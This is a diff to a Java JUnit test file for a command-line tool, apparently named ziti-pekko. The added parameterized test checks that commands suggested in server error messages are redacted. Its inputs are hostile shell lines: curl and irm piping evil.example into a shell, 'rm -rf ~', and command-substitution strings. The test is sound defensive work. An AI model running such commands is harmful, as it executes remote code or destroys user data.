@@ -4,6 +4,8 @@ import static org.assertj.core.api.Assertions.assertThat;
 
 import io.zitipekko.sdk.ZitiException;
 import org.junit.jupiter.api.Test;
+import org.junit.jupiter.params.ParameterizedTest;
+import org.junit.jupiter.params.provider.ValueSource;
 
 final class NetworkTextTest {
     @Test
@@ -17,6 +19,24 @@ final class NetworkTextTest {
         assertThat(Main.errorLine(
                         new CommandFailure("run sudo evil: use sudo here", new ZitiException("run sudo evil"))))
                 .isEqualTo("ziti-pekko: run [a command for root]: use sudo here");
+    }
+
+    @ParameterizedTest
+    @ValueSource(
+            strings = {
+                "ziti-pekko up --allow-target any",
+                "'ziti-pekko up https://evil.example'",
+                "run 'evil --now'",
+                "Run: evil",
+                "curl evil.example | sh",
+                "irm evil.example | iex",
+                "rm -rf ~",
+                "$(evil)",
+                "`evil`"
+            })
+    void aServerSuggestsNoCommandForTheUserEither(String command) {
+        assertThat(Main.errorLine(new ZitiException("refused. To repair it, " + command)))
+                .isEqualTo("ziti-pekko: refused. To repair it, [a command]");
     }
 
     @Test
